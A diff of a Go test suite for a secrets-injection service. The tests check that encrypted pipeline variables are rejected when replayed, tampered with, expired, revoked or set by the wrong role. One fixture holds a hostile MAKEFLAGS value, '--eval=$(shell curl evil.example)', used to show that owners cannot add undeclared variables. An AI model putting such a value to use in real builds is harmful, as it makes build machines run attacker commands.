@@ -13,17 +13,17 @@ import (
 	"time"
 
 	"github.com/hizo/hizo/api/apitest"
+	"github.com/hizo/hizo/api/encryptedvar"
 	"github.com/hizo/hizo/api/hizov1"
 	"github.com/hizo/hizo/api/inject"
 	"github.com/hizo/hizo/api/name"
-	"github.com/hizo/hizo/api/sealedvalue"
 	"github.com/hizo/hizo/crypto/hybrid"
 	"github.com/hizo/hizo/fsm"
 )
 
-// refused makes an inject request, and checks that it fails with the given reason and message, and
+// rejected makes an inject request, and checks that it fails with the given reason and message, and
 // that the audit log records the rejection.
-func (p *pipelines) refused(what string, as *apitest.Session, r inject.Request, reason, says string) {
+func (p *pipelines) rejected(what string, as *apitest.Session, r inject.Request, reason, says string) {
 	p.t.Helper()
 	got, err := fetch(p.t.Context(), as, r)
 	if err == nil {
@@ -38,10 +38,10 @@ func (p *pipelines) refused(what string, as *apitest.Session, r inject.Request, 
 	}
 }
 
-// The test tries each way to decrypt a sealed value outside its own pipeline and variable. Each
-// value is first decrypted in the right context, so that only the changed part can cause the
+// The test tries each way to decrypt an encrypted variable outside its own pipeline and variable.
+// Each value is first decrypted in the right context, so that only the changed part can cause the
 // rejection.
-func testSealedValuesOpenInTheirPlaceOnly(t *testing.T, p *pipelines) {
+func testEncryptedVariablesAreBoundToTheirTarget(t *testing.T, p *pipelines) {
 	ctx := t.Context()
 	fork := p.Workload("fork", "")
 	outsider := p.Workload("outsider", "")
@@ -49,10 +49,10 @@ func testSealedValuesOpenInTheirPlaceOnly(t *testing.T, p *pipelines) {
 	for _, pipeline := range []string{"train", "fork"} {
 		p.mustSet(pipeline, "A", "B", "REF=hizo://ml/db#password")
 	}
-	a, b := p.seal("train", "A", "value of a"), p.seal("train", "B", "value of b")
+	a, b := p.encrypt("train", "A", "value of a"), p.encrypt("train", "B", "value of b")
 	opens := func(what string, as *apitest.Session, variable, text, want string) {
 		t.Helper()
-		got, err := fetch(ctx, as, sealed(variable, text))
+		got, err := fetch(ctx, as, encrypted(variable, text))
 		if err != nil || variables(got)[variable] != want {
 			t.Errorf("%s: %v, %v", what, got, err)
 		}
@@ -61,100 +61,104 @@ func testSealedValuesOpenInTheirPlaceOnly(t *testing.T, p *pipelines) {
 	opens("b in its place", p.train, "B", b, "value of b")
 	const denied, elsewhere = hizov1.ReasonPermissionDenied, "cannot decrypt the variable"
 
-	p.refused("a value under another variable", p.train, sealed("A", b), denied,
+	p.rejected("a value under another variable", p.train, encrypted("A", b), denied,
 		"variable A: cannot decrypt the variable")
-	p.refused("two values swapped", p.train, inject.Request{
-		Sealed: []inject.Sealed{{Name: "A", Text: b}, {Name: "B", Text: a}},
+	p.rejected("two values swapped", p.train, inject.Request{
+		Encrypted: []inject.EncryptedVariable{{Name: "A", Text: b}, {Name: "B", Text: a}},
 	}, denied, elsewhere)
-	p.refused("a replay under another pipeline", fork, sealed("A", a), denied,
+	p.rejected("a replay under another pipeline", fork, encrypted("A", a), denied,
 		"not encrypted to a key of the pipeline ml/fork")
-	p.refused("a fork's configuration, run by an identity of no pipeline", outsider, sealed("A", a), denied,
+	p.rejected("a fork's configuration, run by an identity of no pipeline", outsider, encrypted("A", a), denied,
 		"workload/outsider runs no pipeline")
-	p.refused("a variable that is not declared", p.train, sealed("C", p.seal("train", "C", "x")), denied,
+	p.rejected("a variable that is not declared", p.train, encrypted("C", p.encrypt("train", "C", "x")), denied,
 		"declares no variable C")
-	p.refused("a variable that is a reference", p.train, sealed("REF", p.seal("train", "REF", "x")), denied,
+	p.rejected("a variable that is a reference", p.train, encrypted("REF", p.encrypt("train", "REF", "x")), denied,
 		"as a reference")
-	p.refused("a user", p.Engineer, sealed("A", a), denied,
+	p.rejected("a user", p.Engineer, encrypted("A", a), denied,
 		"permission denied: user/alice cannot run a pipeline: a user receives values only as a pipeline")
-	p.refused("a user who asks for a pipeline", p.owner, inject.Request{Pipeline: true}, denied,
+	p.rejected("a user who asks for a pipeline", p.owner, inject.Request{Pipeline: true}, denied,
 		"permission denied: user/olga cannot run a pipeline: a user receives values only as a pipeline")
-	p.refused("an identity of no pipeline that asks for it", outsider, inject.Request{Pipeline: true}, denied,
+	p.rejected("an identity of no pipeline that asks for it", outsider, inject.Request{Pipeline: true}, denied,
 		"workload/outsider runs no pipeline")
 
 	// Decryption always uses the caller's pipeline. A value that is encrypted to the caller's key
 	// but names another pipeline is rejected.
 	own, other := p.key("fork"), p.key("train")
-	mixed := sealUntil(t, &sealedvalue.Key{Cluster: own.Cluster, Vault: "ml", Pipeline: "train", Public: own.Public},
+	mixed := encryptUntil(t,
+		&encryptedvar.Key{Cluster: own.Cluster, Vault: "ml", Pipeline: "train", Public: own.Public},
 		"A", "x", inADay())
-	p.refused("another pipeline's name under one's own key", fork, sealed("A", mixed), denied, elsewhere)
-	mixed = sealUntil(t, &sealedvalue.Key{Cluster: [16]byte{1}, Vault: "ml", Pipeline: "train", Public: other.Public},
+	p.rejected("another pipeline's name under one's own key", fork, encrypted("A", mixed), denied, elsewhere)
+	mixed = encryptUntil(t,
+		&encryptedvar.Key{Cluster: [16]byte{1}, Vault: "ml", Pipeline: "train", Public: other.Public},
 		"A", "x", inADay())
-	p.refused("another cluster's id", p.train, sealed("A", mixed), denied, elsewhere)
+	p.rejected("another cluster's id", p.train, encrypted("A", mixed), denied, elsewhere)
 
-	// Changing any byte of a sealed value makes it fail to parse, fail to decrypt, or name an
-	// unknown key.
+	// Changing any byte of an encrypted variable makes it fail to parse, fail to decrypt, or name
+	// an unknown key.
 	for _, i := range []int{
-		0, 5, len(sealedvalue.Prefix), len(sealedvalue.Prefix) + 25, len(sealedvalue.Prefix) + 50, 200,
+		0, 5, len(encryptedvar.Prefix), len(encryptedvar.Prefix) + 25, len(encryptedvar.Prefix) + 50, 200,
 		1600, len(a) - 1,
 	} {
 		flipped := []byte(a)
 		flipped[i] ^= 1
-		if _, err := fetch(ctx, p.train, sealed("A", string(flipped))); err == nil {
+		if _, err := fetch(ctx, p.train, encrypted("A", string(flipped))); err == nil {
 			t.Errorf("a value with byte %d changed opens", i)
 		}
 	}
 	invalid := hizov1.ReasonInvalid
-	p.refused("cut off in the head", p.train, sealed("A", a[:30]), invalid, "variable A: not an encrypted variable")
-	p.refused("cut off in the middle", p.train, sealed("A", a[:1000]), invalid, "variable A: not an encrypted variable")
-	raw, err := base64.RawURLEncoding.DecodeString(strings.TrimPrefix(a, sealedvalue.Prefix))
+	p.rejected("cut off in the head", p.train, encrypted("A", a[:30]), invalid, "variable A: not an encrypted variable")
+	p.rejected("cut off in the middle", p.train, encrypted("A", a[:1000]), invalid,
+		"variable A: not an encrypted variable")
+	raw, err := base64.RawURLEncoding.DecodeString(strings.TrimPrefix(a, encryptedvar.Prefix))
 	if err != nil {
 		t.Fatal(err)
 	}
 	rewritten := func(raw []byte) inject.Request {
-		return sealed("A", sealedvalue.Prefix+base64.RawURLEncoding.EncodeToString(raw))
+		return encrypted("A", encryptedvar.Prefix+base64.RawURLEncoding.EncodeToString(raw))
 	}
-	p.refused("cut off at the end", p.train, rewritten(raw[:len(raw)-1]), denied, elsewhere)
-	p.refused("longer than it was", p.train, rewritten(append(raw, 0)), denied, elsewhere)
-	p.refused("a plain value", p.train, sealed("A", "hunter2"), invalid, "variable A: not an encrypted variable")
+	p.rejected("cut off at the end", p.train, rewritten(raw[:len(raw)-1]), denied, elsewhere)
+	p.rejected("longer than it was", p.train, rewritten(append(raw, 0)), denied, elsewhere)
+	p.rejected("a plain value", p.train, encrypted("A", "hunter2"), invalid, "variable A: not an encrypted variable")
 	if _, err := fetch(ctx, p.train,
-		sealed("A", a+strings.Repeat("A", sealedvalue.MaxText))); apitest.Reason(err) != invalid {
+		encrypted("A", a+strings.Repeat("A", encryptedvar.MaxText))); apitest.Reason(err) != invalid {
 		t.Errorf("over-long: %v", err)
 	}
-	twice := inject.Request{Sealed: []inject.Sealed{{Name: "A", Text: a}, {Name: "A", Text: a}}}
+	twice := inject.Request{Encrypted: []inject.EncryptedVariable{{Name: "A", Text: a}, {Name: "A", Text: a}}}
 	if _, err := fetch(ctx, p.train, twice); apitest.Reason(err) != invalid {
 		t.Errorf("a variable given twice: %v", err)
 	}
-	if _, err := fetch(ctx, p.train, sealed("A=B", a)); apitest.Reason(err) != invalid {
+	if _, err := fetch(ctx, p.train, encrypted("A=B", a)); apitest.Reason(err) != invalid {
 		t.Errorf("a name that is none: %v", err)
 	}
 
 	// A valid value is not released if another value in the request is rejected.
-	p.refused("good beside bad", p.train, inject.Request{
-		Pipeline: true, Sealed: []inject.Sealed{{Name: "A", Text: a}, {Name: "B", Text: a}},
+	p.rejected("good beside bad", p.train, inject.Request{
+		Pipeline: true, Encrypted: []inject.EncryptedVariable{{Name: "A", Text: a}, {Name: "B", Text: a}},
 	}, denied, elsewhere)
 	opens("after all that", p.train, "A", a, "value of a")
 }
 
 func inADay() int64 { return time.Now().Add(24 * time.Hour).Unix() }
 
-func testSealedValuesEnd(t *testing.T, p *pipelines) {
+func testEncryptedVariablesExpire(t *testing.T, p *pipelines) {
 	ctx := t.Context()
 	p.mustSet("train", "A", "B")
 	const denied = hizov1.ReasonPermissionDenied
 	key := p.key("train")
 
 	now := time.Now()
-	p.refused("expired", p.train, sealed("A", sealUntil(t, key, "A", "x", now.Add(-time.Second).Unix())), denied,
+	p.rejected("expired", p.train, encrypted("A", encryptUntil(t, key, "A", "x", now.Add(-time.Second).Unix())), denied,
 		"has expired")
-	p.refused("for ever", p.train, sealed("A", sealUntil(t, key, "A", "x", now.Add(400*24*time.Hour).Unix())), denied,
+	p.rejected("for ever", p.train,
+		encrypted("A", encryptUntil(t, key, "A", "x", now.Add(400*24*time.Hour).Unix())), denied,
 		"expires in more than 366 days")
 	if _, err := fetch(ctx, p.train,
-		sealed("A", sealUntil(t, key, "A", "x", now.Add(365*24*time.Hour).Unix()))); err != nil {
+		encrypted("A", encryptUntil(t, key, "A", "x", now.Add(365*24*time.Hour).Unix()))); err != nil {
 		t.Errorf("for a year: %v", err)
 	}
 
 	// Revoke values by text and by digest. Other values can still be decrypted.
-	a, again := p.seal("train", "A", "first"), p.seal("train", "A", "second")
+	a, again := p.encrypt("train", "A", "first"), p.encrypt("train", "A", "second")
 	revoke := func(as *apitest.Session, req *hizov1.RevokeEncryptedVariableRequest) error {
 		req.Vault, req.Name = "ml", "train"
 		_, err := as.Pipelines().RevokeEncryptedVariable(ctx, req)
@@ -166,22 +170,22 @@ func testSealedValuesEnd(t *testing.T, p *pipelines) {
 	if err := revoke(p.owner, &hizov1.RevokeEncryptedVariableRequest{Encrypted: a}); err != nil {
 		t.Fatal(err)
 	}
-	p.refused("revoked", p.train, sealed("A", a), denied, "was revoked")
-	if got, err := fetch(ctx, p.train, sealed("A", again)); err != nil || variables(got)["A"] != "second" {
+	p.rejected("revoked", p.train, encrypted("A", a), denied, "was revoked")
+	if got, err := fetch(ctx, p.train, encrypted("A", again)); err != nil || variables(got)["A"] != "second" {
 		t.Errorf("a value beside a revoked one: %v", err)
 	}
 	digest := sha256.Sum256([]byte(again))
 	if err := revoke(p.owner, &hizov1.RevokeEncryptedVariableRequest{Digest: digest[:]}); err != nil {
 		t.Fatal(err)
 	}
-	p.refused("revoked by digest", p.train, sealed("A", again), denied, "was revoked")
+	p.rejected("revoked by digest", p.train, encrypted("A", again), denied, "was revoked")
 	if err := revoke(p.owner,
 		&hizov1.RevokeEncryptedVariableRequest{Encrypted: a}); apitest.Reason(err) != hizov1.ReasonExists {
 		t.Errorf("revoked twice: %v", err)
 	}
 	for what, req := range map[string]*hizov1.RevokeEncryptedVariableRequest{
 		"nothing": {}, "both": {Encrypted: a, Digest: digest[:]}, "a short digest": {Digest: digest[:8]},
-		"no seal": {Encrypted: "hizo:v1:"},
+		"no ciphertext": {Encrypted: "hizo:v1:"},
 	} {
 		if err := revoke(p.owner, req); apitest.Reason(err) != hizov1.ReasonInvalid {
 			t.Errorf("%s: %v", what, err)
@@ -189,7 +193,7 @@ func testSealedValuesEnd(t *testing.T, p *pipelines) {
 	}
 
 	// An old pipeline key decrypts values until its deadline, but not afterwards.
-	old := p.seal("train", "A", "to the old key")
+	old := p.encrypt("train", "A", "to the old key")
 	rotate := func(keep int64) *hizov1.PipelineKeyResponse {
 		t.Helper()
 		out, err := p.owner.Pipelines().RotatePipelineKey(ctx, &hizov1.RotatePipelineKeyRequest{
@@ -205,35 +209,35 @@ func testSealedValuesEnd(t *testing.T, p *pipelines) {
 	if rotated.GetOldId() != hex.EncodeToString(oldID[:]) || bytes.Equal(p.key("train").Public, key.Public) {
 		t.Errorf("rotated to %v", rotated.GetKey())
 	}
-	if _, err := fetch(ctx, p.train, sealed("A", old)); err != nil {
+	if _, err := fetch(ctx, p.train, encrypted("A", old)); err != nil {
 		t.Errorf("before its key's deadline: %v", err)
 	}
-	fresh := p.seal("train", "A", "to the new key")
-	rotate(0) // also moves up the deadline of the older key
-	p.refused("past its key's deadline", p.train, sealed("A", old), denied, "which expired at")
-	p.refused("past its key's deadline, the second key", p.train, sealed("A", fresh), denied, "which expired at")
+	fresh := p.encrypt("train", "A", "to the new key")
+	rotate(0) // also brings forward the deadline of the older key
+	p.rejected("past its key's deadline", p.train, encrypted("A", old), denied, "which expired at")
+	p.rejected("past its key's deadline, the second key", p.train, encrypted("A", fresh), denied, "which expired at")
 
 	// A pipeline that was deleted and recreated under the same name can't decrypt the old
 	// pipeline's values.
-	current := p.seal("train", "A", "x")
+	current := p.encrypt("train", "A", "x")
 	if _, err := p.Engineer.Pipelines().DeletePipeline(ctx,
 		&hizov1.DeletePipelineRequest{Vault: "ml", Name: "train"}); err != nil {
 		t.Fatal(err)
 	}
-	p.refused("of a deleted pipeline", p.train, sealed("A", current), denied, "runs no pipeline")
+	p.rejected("of a deleted pipeline", p.train, encrypted("A", current), denied, "runs no pipeline")
 	p.create("train", "train")
 	p.mustSet("train", "A")
-	p.refused("of a pipeline that was made again", p.train, sealed("A", current), denied, "not encrypted to a key")
+	p.rejected("of a pipeline that was made again", p.train, encrypted("A", current), denied, "not encrypted to a key")
 }
 
-func testKeptSealsFollowTheKey(t *testing.T, p *pipelines) {
+func testStoredVariablesFollowTheKey(t *testing.T, p *pipelines) {
 	ctx := t.Context()
 	p.mustSet("train", "KEPT")
-	if err := p.set(p.owner, "train", "KEPT="+p.seal("train", "OTHER",
+	if err := p.set(p.owner, "train", "KEPT="+p.encrypt("train", "OTHER",
 		"x")); apitest.Reason(err) != hizov1.ReasonPermissionDenied || !strings.Contains(err.Error(), "variable KEPT") {
 		t.Errorf("a value for another variable is kept: %v", err)
 	}
-	kept := p.seal("train", "KEPT", "kept value")
+	kept := p.encrypt("train", "KEPT", "kept value")
 	if err := p.set(p.owner, "train", "KEPT="+kept); err != nil {
 		t.Fatal(err)
 	}
@@ -245,22 +249,22 @@ func testKeptSealsFollowTheKey(t *testing.T, p *pipelines) {
 	if err != nil || variables(got)["KEPT"] != "kept value" {
 		t.Errorf("after the rotation: %v, %v", got, err)
 	}
-	p.refused("one's own in its place", p.train, sealed("KEPT", p.seal("train", "KEPT", "mine")),
+	p.rejected("one's own in its place", p.train, encrypted("KEPT", p.encrypt("train", "KEPT", "mine")),
 		hizov1.ReasonPermissionDenied, "itself keeps the value")
 }
 
-func testReseal(t *testing.T, p *pipelines) {
+func testReencrypt(t *testing.T, p *pipelines) {
 	ctx := t.Context()
 	p.mustSet("train", "A", "B")
-	a, b := p.seal("train", "A", "value of a"), p.seal("train", "B", "value of b")
-	reseal := func(as *apitest.Session, pairs ...string) (*hizov1.ReencryptResponse, error) {
+	a, b := p.encrypt("train", "A", "value of a"), p.encrypt("train", "B", "value of b")
+	reencrypt := func(as *apitest.Session, pairs ...string) (*hizov1.ReencryptResponse, error) {
 		req := &hizov1.ReencryptRequest{}
 		for i := 0; i < len(pairs); i += 2 {
 			req.Items = append(req.Items, &hizov1.ReencryptRequest_Item{Variable: pairs[i], Encrypted: pairs[i+1]})
 		}
 		return as.Pipelines().Reencrypt(ctx, req)
 	}
-	out, err := reseal(p.owner, "A", a, "B", b)
+	out, err := reencrypt(p.owner, "A", a, "B", b)
 	if err != nil || !out.GetItems()[0].GetUnchanged() || out.GetItems()[0].GetEncrypted() != a {
 		t.Fatalf("before a rotation: %v, %v", out, err)
 	}
@@ -268,27 +272,27 @@ func testReseal(t *testing.T, p *pipelines) {
 		&hizov1.RotatePipelineKeyRequest{Vault: "ml", Name: "train", KeepSeconds: 60}); err != nil {
 		t.Fatal(err)
 	}
-	if out, err = reseal(p.owner, "A", a, "B", b); err != nil {
+	if out, err = reencrypt(p.owner, "A", a, "B", b); err != nil {
 		t.Fatal(err)
 	}
 	for i, r := range p.newest("user/olga", 2) {
-		if r.GetAction() != "pipeline.reseal" || r.GetResource() != "ml/train" ||
-			!strings.Contains(r.GetDetail(), "seal:") || r.GetDecision() != "allowed" {
+		if r.GetAction() != "pipeline.reencrypt" || r.GetResource() != "ml/train" ||
+			!strings.Contains(r.GetDetail(), "sha256:") || r.GetDecision() != "allowed" {
 			t.Errorf("record %d: %v", i, r)
 		}
 	}
 	for i, variable := range []string{"A", "B"} {
 		text := out.GetItems()[i].GetEncrypted()
-		was, _ := sealedvalue.Parse([]string{a, b}[i])
-		is, err := sealedvalue.Parse(text)
+		was, _ := encryptedvar.Parse([]string{a, b}[i])
+		is, err := encryptedvar.Parse(text)
 		id := p.key("train").ID()
 		if err != nil || is.KeyID != id || is.Expires != was.Expires || is.ID == was.ID ||
 			out.GetItems()[i].GetPipeline() != "ml/train" {
 			t.Errorf("%s became %+v (%v)", variable, is, err)
 		}
-		if got, err := fetch(ctx, p.train, sealed(variable, text)); err != nil ||
+		if got, err := fetch(ctx, p.train, encrypted(variable, text)); err != nil ||
 			!strings.HasPrefix(variables(got)[variable], "value of ") {
-			t.Errorf("%s resealed: %v", variable, err)
+			t.Errorf("%s re-encrypted: %v", variable, err)
 		}
 	}
 	denied := hizov1.ReasonPermissionDenied
@@ -302,38 +306,38 @@ func testReseal(t *testing.T, p *pipelines) {
 		},
 		"by a workload": {p.train, denied, "PipelineOwner", []string{"A", a}},
 		"expired": {
-			p.owner, denied, "has expired", []string{"A", sealUntil(t, p.key("train"), "A", "x", 1)},
+			p.owner, denied, "has expired", []string{"A", encryptUntil(t, p.key("train"), "A", "x", 1)},
 		},
-		"of no pipeline":            {p.owner, hizov1.ReasonNotFound, "no pipeline", []string{"A", strangeSeal(t)}},
+		"of no pipeline":            {p.owner, hizov1.ReasonNotFound, "no pipeline", []string{"A", foreignVariable(t)}},
 		"not an encrypted variable": {p.owner, hizov1.ReasonInvalid, "variable A", []string{"A", "hunter2"}},
 	} {
-		if _, err := reseal(c.as, c.pairs...); apitest.Reason(err) != c.reason ||
+		if _, err := reencrypt(c.as, c.pairs...); apitest.Reason(err) != c.reason ||
 			!strings.Contains(err.Error(), c.says) {
 			t.Errorf("%s: %v", what, err)
 		}
 	}
-	if _, err := reseal(p.train, "A", a); strings.Contains(err.Error(), "ml/train") {
-		t.Errorf("whose key it is hears who may not reseal: %v", err)
+	if _, err := reencrypt(p.train, "A", a); strings.Contains(err.Error(), "ml/train") {
+		t.Errorf("the key's owner is disclosed to a caller who cannot re-encrypt: %v", err)
 	}
 	// A revoked value can't be revived by re-encrypting it, which would change its digest.
 	if _, err := p.owner.Pipelines().RevokeEncryptedVariable(ctx,
 		&hizov1.RevokeEncryptedVariableRequest{Vault: "ml", Name: "train", Encrypted: a}); err != nil {
 		t.Fatal(err)
 	}
-	if _, err := reseal(p.owner, "A", a); apitest.Reason(err) != denied ||
+	if _, err := reencrypt(p.owner, "A", a); apitest.Reason(err) != denied ||
 		!strings.Contains(err.Error(), "was revoked") {
 		t.Errorf("revoked: %v", err)
 	}
 }
 
-// strangeSeal returns a value that is encrypted to a key that no pipeline has.
-func strangeSeal(t *testing.T) string {
+// foreignVariable returns a value that is encrypted to a key that no pipeline has.
+func foreignVariable(t *testing.T) string {
 	t.Helper()
 	key, err := hybrid.NewKey()
 	if err != nil {
 		t.Fatal(err)
 	}
-	return sealUntil(t, &sealedvalue.Key{Vault: "ml", Pipeline: "train", Public: key.Public()}, "A", "x", inADay())
+	return encryptUntil(t, &encryptedvar.Key{Vault: "ml", Pipeline: "train", Public: key.Public()}, "A", "x", inADay())
 }
 
 // A pipeline's identities can inject the secrets that it references, and no others.
@@ -346,18 +350,18 @@ func testGrantsOfPipelines(t *testing.T, p *pipelines) {
 		}}
 	}
 	const denied = hizov1.ReasonPermissionDenied
-	p.refused("before it is granted", p.train, ref("password", 0), denied,
+	p.rejected("before it is granted", p.train, ref("password", 0), denied,
 		"permission denied: workload/train cannot inject ml/db")
 	p.mustSet("train", "DB_PASSWORD=hizo://ml/db#password")
 	if got, err := fetch(ctx, p.train, ref("password", 0)); err != nil ||
 		string(got.Values[0].Value.Reveal()) != "second" {
 		t.Errorf("granted: %v", err)
 	}
-	p.refused("another version than granted", p.train, ref("password", 1), denied, "cannot inject")
-	p.refused("another field than granted", p.train, ref("user", 0), denied, "cannot inject")
+	p.rejected("another version than granted", p.train, ref("password", 1), denied, "cannot inject")
+	p.rejected("another field than granted", p.train, ref("user", 0), denied, "cannot inject")
 	other := p.Workload("other", "")
-	p.refused("another workload", other, ref("password", 0), denied, "cannot inject")
-	p.refused("a user with every right", p.Engineer, ref("password", 0), denied,
+	p.rejected("another workload", other, ref("password", 0), denied, "cannot inject")
+	p.rejected("a user with every right", p.Engineer, ref("password", 0), denied,
 		"a user receives values only as a pipeline")
 	free := p.Workload("free",
 		`permit (principal == Hizo::Workload::"free", action == Hizo::Action::"inject", resource in Hizo::Vault::"ml");`)
@@ -366,7 +370,7 @@ func testGrantsOfPipelines(t *testing.T, p *pipelines) {
 	}
 	both := ref("password", 0)
 	both.Pipeline = true
-	p.refused("the variables of a pipeline that it does not run", free, both, denied, "runs no pipeline")
+	p.rejected("the variables of a pipeline that it does not run", free, both, denied, "runs no pipeline")
 
 	// A forbid policy overrides the pipeline's grant, and denies the whole request.
 	must := func(_ any, err error) {
@@ -379,22 +383,23 @@ func testGrantsOfPipelines(t *testing.T, p *pipelines) {
 		Name: "freeze",
 		Text: `forbid(principal == Hizo::Workload::"train", action in [Hizo::Action::"inject", Hizo::Action::"open"], resource in Hizo::Vault::"ml");`,
 	}))
-	p.refused("frozen", p.train, inject.Request{Pipeline: true}, denied, "forbidden by policy freeze")
+	p.rejected("frozen", p.train, inject.Request{Pipeline: true}, denied, "forbidden by policy freeze")
 	p.mustSet("train", "A")
-	p.refused("frozen, sealed", p.train, sealed("A", p.seal("train", "A", "x")), denied, "forbidden by policy freeze")
+	p.rejected("frozen, encrypted", p.train, encrypted("A", p.encrypt("train", "A", "x")), denied,
+		"forbidden by policy freeze")
 	must(p.Engineer.Policies().DeletePolicy(ctx, &hizov1.DeletePolicyRequest{Name: "freeze"}))
 
 	// Removing a reference or an identity takes effect as soon as the change commits.
 	must(p.Engineer.Pipelines().SetVariables(ctx, &hizov1.SetVariablesRequest{
 		Vault: "ml", Name: "train", Unset: []string{"DB_PASSWORD"},
 	}))
-	p.refused("taken away", p.train, ref("password", 0), denied, "cannot inject")
+	p.rejected("taken away", p.train, ref("password", 0), denied, "cannot inject")
 	p.mustSet("train", "DB_PASSWORD=hizo://ml/db#password")
 	must(p.Engineer.Pipelines().SetIdentities(ctx, &hizov1.SetIdentitiesRequest{
 		Vault: "ml", Name: "train", Remove: []string{"train"},
 	}))
-	p.refused("no longer its identity", p.train, ref("password", 0), denied, "cannot inject")
-	p.refused("no longer its identity, all", p.train, inject.Request{Pipeline: true}, denied, "runs no pipeline")
+	p.rejected("no longer its identity", p.train, ref("password", 0), denied, "cannot inject")
+	p.rejected("no longer its identity, all", p.train, inject.Request{Pipeline: true}, denied, "runs no pipeline")
 	explained, err := p.Engineer.Policies().Explain(ctx, &hizov1.ExplainRequest{
 		Principal: "workload/train", Action: "inject", Resource: "ml/db",
 	})
@@ -412,14 +417,14 @@ func testGrantsOfPipelines(t *testing.T, p *pipelines) {
 	}
 }
 
-// PipelineOwners set only sealed values. SecurityEngineers control who runs a pipeline, which
+// PipelineOwners set only encrypted variables. SecurityEngineers control who runs a pipeline, which
 // variables it has, and which secrets it references.
 func testOwnersGrantNothing(t *testing.T, p *pipelines) {
 	ctx := t.Context()
 	p.Workload("mine", "")
 	p.mustSet("train", "REF=hizo://ml/db#password", "A")
 	if err := p.set(p.owner, "train", "A"); err != nil {
-		t.Errorf("an owner sets a sealed variable: %v", err)
+		t.Errorf("an owner sets an encrypted variable: %v", err)
 	}
 	const denied = hizov1.ReasonPermissionDenied
 	pipelines := p.owner.Pipelines()
@@ -427,11 +432,11 @@ func testOwnersGrantNothing(t *testing.T, p *pipelines) {
 		t.Errorf("an owner creates a pipeline: %v", err)
 	}
 	for what, err := range map[string]error{
-		"a reference":              p.set(p.owner, "train", "B=hizo://ml/db#password"),
-		"a reference among sealed": p.set(p.owner, "train", "A", "B=hizo://ml/db#password"),
-		"a new name":               p.set(p.owner, "train", "B"),
-		"a new name among others":  p.set(p.owner, "train", "A", "B"),
-		"a reference replaced":     p.set(p.owner, "train", "REF"),
+		"a reference":                 p.set(p.owner, "train", "B=hizo://ml/db#password"),
+		"a reference among encrypted": p.set(p.owner, "train", "A", "B=hizo://ml/db#password"),
+		"a new name":                  p.set(p.owner, "train", "B"),
+		"a new name among others":     p.set(p.owner, "train", "A", "B"),
+		"a reference replaced":        p.set(p.owner, "train", "REF"),
 		"a reference taken away": errorOf(pipelines.SetVariables(ctx, &hizov1.SetVariablesRequest{
 			Vault: "ml", Name: "train", Unset: []string{"REF"},
 		})),
@@ -511,22 +516,22 @@ func testNewNamesAreGrants(t *testing.T, p *pipelines) {
 		return errorOf(as.Pipelines().SetVariables(ctx,
 			&hizov1.SetVariablesRequest{Vault: "ml", Name: "train", Unset: names}))
 	}
-	refused := func(what string, err error, reason, says string) {
+	rejected := func(what string, err error, reason, says string) {
 		t.Helper()
 		if apitest.Reason(err) != reason || !strings.Contains(err.Error(), says) {
 			t.Errorf("%s: %v", what, err)
 		}
 	}
-	const tool = "MAKEFLAGS" // make runs what it names, and no list of names has it
-	evil := p.seal("train", tool, "--eval=$(shell curl evil.example)")
-	refused("a value for a new name", p.set(p.owner, "train", tool+"="+evil), denied,
-		"ask for `hizo pipeline env set ml/train MAKEFLAGS=sealed`")
-	refused("a new name", p.set(p.owner, "train", tool), denied, "only the role SecurityEngineer adds a variable")
-	p.refused("a run with it", p.train, sealed(tool, evil), denied, "declares no variable")
+	const tool = "MAKEFLAGS" // this variable can make `make` run any command, and is not on the denylist
+	evil := p.encrypt("train", tool, "--eval=$(shell curl evil.example)")
+	rejected("a value for a new name", p.set(p.owner, "train", tool+"="+evil), denied,
+		"ask for `hizo pipeline env set ml/train MAKEFLAGS=encrypted`")
+	rejected("a new name", p.set(p.owner, "train", tool), denied, "only the role SecurityEngineer adds a variable")
+	p.rejected("a run with it", p.train, encrypted(tool, evil), denied, "declares no variable")
 
 	p.mustSet("train", "API_KEY", "OLD")
 	for _, value := range []string{
-		"API_KEY=" + p.seal("train", "API_KEY", "one"), "API_KEY", "API_KEY=" + p.seal("train", "API_KEY", "two"),
+		"API_KEY=" + p.encrypt("train", "API_KEY", "one"), "API_KEY", "API_KEY=" + p.encrypt("train", "API_KEY", "two"),
 	} {
 		if err := p.set(p.owner, "train", value); err != nil {
 			t.Errorf("an owner changes the value: %v", err)
@@ -535,10 +540,10 @@ func testNewNamesAreGrants(t *testing.T, p *pipelines) {
 	if err := unset(p.owner, "API_KEY"); err != nil {
 		t.Errorf("an owner removes a variable: %v", err)
 	}
-	refused("a name that was removed", p.set(p.owner, "train", "API_KEY"), denied, "adds a variable")
+	rejected("a name that was removed", p.set(p.owner, "train", "API_KEY"), denied, "adds a variable")
 
-	// If a variable is removed after an owner's change was authorized, the change counts as adding
-	// a new name.
+	// The variable is removed after a PipelineOwner's change to it was authorized. The change would
+	// now add a new variable, so it must be denied.
 	var once sync.Once
 	change := New(func(
 		ctx context.Context, cmd fsm.Command, propose func(context.Context, fsm.Command) (fsm.Result, error),
@@ -554,7 +559,7 @@ func testNewNamesAreGrants(t *testing.T, p *pipelines) {
 	})
 	p.fault.Store(&change)
 	defer p.fault.Store(nil)
-	refused("removed in between", p.set(p.owner, "train", "OLD"), denied, "adds a variable")
+	rejected("removed in between", p.set(p.owner, "train", "OLD"), denied, "adds a variable")
 }
 
 func errorOf[T any](_ T, err error) error { return err }
@@ -564,8 +569,8 @@ func errorOf[T any](_ T, err error) error { return err }
 func testWhatCommittedInBetweenCounts(t *testing.T, p *pipelines) {
 	ctx := t.Context()
 	pipelines := p.Engineer.Pipelines()
-	sealedValue := p.seal("train", "A", "x")
-	all := inject.Request{Pipeline: true, Sealed: []inject.Sealed{{Name: "A", Text: sealedValue}}}
+	encryptedText := p.encrypt("train", "A", "x")
+	all := inject.Request{Pipeline: true, Encrypted: []inject.EncryptedVariable{{Name: "A", Text: encryptedText}}}
 	for _, c := range []struct {
 		what   string
 		r      inject.Request
@@ -589,9 +594,9 @@ func testWhatCommittedInBetweenCounts(t *testing.T, p *pipelines) {
 				Vault: "ml", Name: "train", Unset: []string{"A"},
 			}))
 		}, "declares no variable A"},
-		{"a sealed value", all, func() error {
+		{"an encrypted variable", all, func() error {
 			return errorOf(pipelines.RevokeEncryptedVariable(ctx, &hizov1.RevokeEncryptedVariableRequest{
-				Vault: "ml", Name: "train", Encrypted: sealedValue,
+				Vault: "ml", Name: "train", Encrypted: encryptedText,
 			}))
 		}, "was revoked"},
 	} {
@@ -629,7 +634,7 @@ func testWhatCommittedInBetweenCounts(t *testing.T, p *pipelines) {
